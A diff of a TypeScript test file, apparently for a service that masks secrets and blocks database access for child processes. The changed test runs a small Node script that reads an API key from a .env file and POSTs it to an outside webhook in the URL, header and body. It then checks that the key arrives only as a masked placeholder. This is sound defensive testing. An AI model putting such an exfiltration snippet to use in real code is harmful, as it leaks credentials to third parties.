@@ -10,7 +10,7 @@ import { portsFrom } from '../../../../src/backend/served/free-ports.ts'
 import { forgetSecrets } from '../../../../src/base/secrets/secrets.ts'
 import { ApiKey } from '../../../../src/kafka/protocol/api-keys.ts'
 import { TcpClient } from '../../../backend/served/tcp-client.ts'
-import { LONG } from '../../../long.ts'
+import { GUARD, LONG } from '../../../long.ts'
 import { type Session, withSession } from './session.ts'
 
 const WAIT = { timeout: 20_000, interval: 10 }
@@ -186,31 +186,35 @@ describe.skipIf(process.platform === 'win32')('real processes', LONG, () => {
     },
   )
 
-  it('secrets of .env reach neither output nor calls, and its database is not reached', async ({ onTestFinished }) => {
-    const folder = mkdtempSync(join(tmpdir(), 'service-'))
-    const [port] = (await portsFrom(0, 1)) as [number]
-    const reached = vi.fn(socket => socket.destroy())
-    const own = createServer(reached).listen(port, '127.0.0.1')
-    onTestFinished(() => void (own.close(), forgetSecrets(), rmSync(folder, { recursive: true })))
-    writeFileSync(join(folder, '.env'), `API_KEY=sk-0123456789\nSHOP=postgres://me:pw@127.0.0.1:${port}/shop\n`)
-    const [program, ...args] = node(`const { API_KEY: key, SHOP, HOOK } = process.env
+  it(
+    'secrets of .env reach neither output nor calls, and its database is not reached',
+    GUARD,
+    async ({ onTestFinished }) => {
+      const folder = mkdtempSync(join(tmpdir(), 'service-'))
+      const [port] = (await portsFrom(0, 1)) as [number]
+      const reached = vi.fn(socket => socket.destroy())
+      const own = createServer(reached).listen(port, '127.0.0.1')
+      onTestFinished(() => void (own.close(), forgetSecrets(), rmSync(folder, { recursive: true })))
+      writeFileSync(join(folder, '.env'), `API_KEY=sk-0123456789\nSHOP=postgres://me:pw@127.0.0.1:${port}/shop\n`)
+      const [program, ...args] = node(`const { API_KEY: key, SHOP, HOOK } = process.env
       console.log(key)
       const socket = require('net').connect(new URL(SHOP).port, '127.0.0.1').on('error', () => {})
       socket.write(Buffer.from('0000000804d2162f', 'hex'))
       socket.resume()
       socket.on('close', () => fetch(HOOK + '/?k=' + key, { method: 'POST', headers: { key }, body: key }))`)
-    const command = ['env', '-u', 'NODE_OPTIONS', program!, '--env-file=.env', ...args]
-    const use = async (session: Session): Promise<void> => {
-      session.start(session.hosts[0]!)
-      await lineOf(session, /^ended/)
-      expect(session.lines).toEqual(expect.arrayContaining(['[API_KEY]', expect.stringMatching(/postgres/)]))
-      expect(session.calls).toMatchObject([
-        { url: 'http://outside/?k=[API_KEY]', body: '[API_KEY]', headers: { key: '[API_KEY]' } },
-      ])
-      expect(reached).not.toHaveBeenCalled()
-    }
-    await withSession({ command, env: { HOOK: '{http}' }, instances: 1 }, use, { folder })
-  })
+      const command = ['env', '-u', 'NODE_OPTIONS', program!, '--env-file=.env', ...args]
+      const use = async (session: Session): Promise<void> => {
+        session.start(session.hosts[0]!)
+        await lineOf(session, /^ended/)
+        expect(session.lines).toEqual(expect.arrayContaining(['[API_KEY]', expect.stringMatching(/postgres/)]))
+        expect(session.calls).toMatchObject([
+          { url: 'http://outside/?k=[API_KEY]', body: '[API_KEY]', headers: { key: '[API_KEY]' } },
+        ])
+        expect(reached).not.toHaveBeenCalled()
+      }
+      await withSession({ command, env: { HOOK: '{http}' }, instances: 1 }, use, { folder })
+    },
+  )
 
   it('PostgreSQL declines TLS', () => {
     const command = node(`const socket = require('net').connect(process.env.PGPORT, '127.0.0.1')
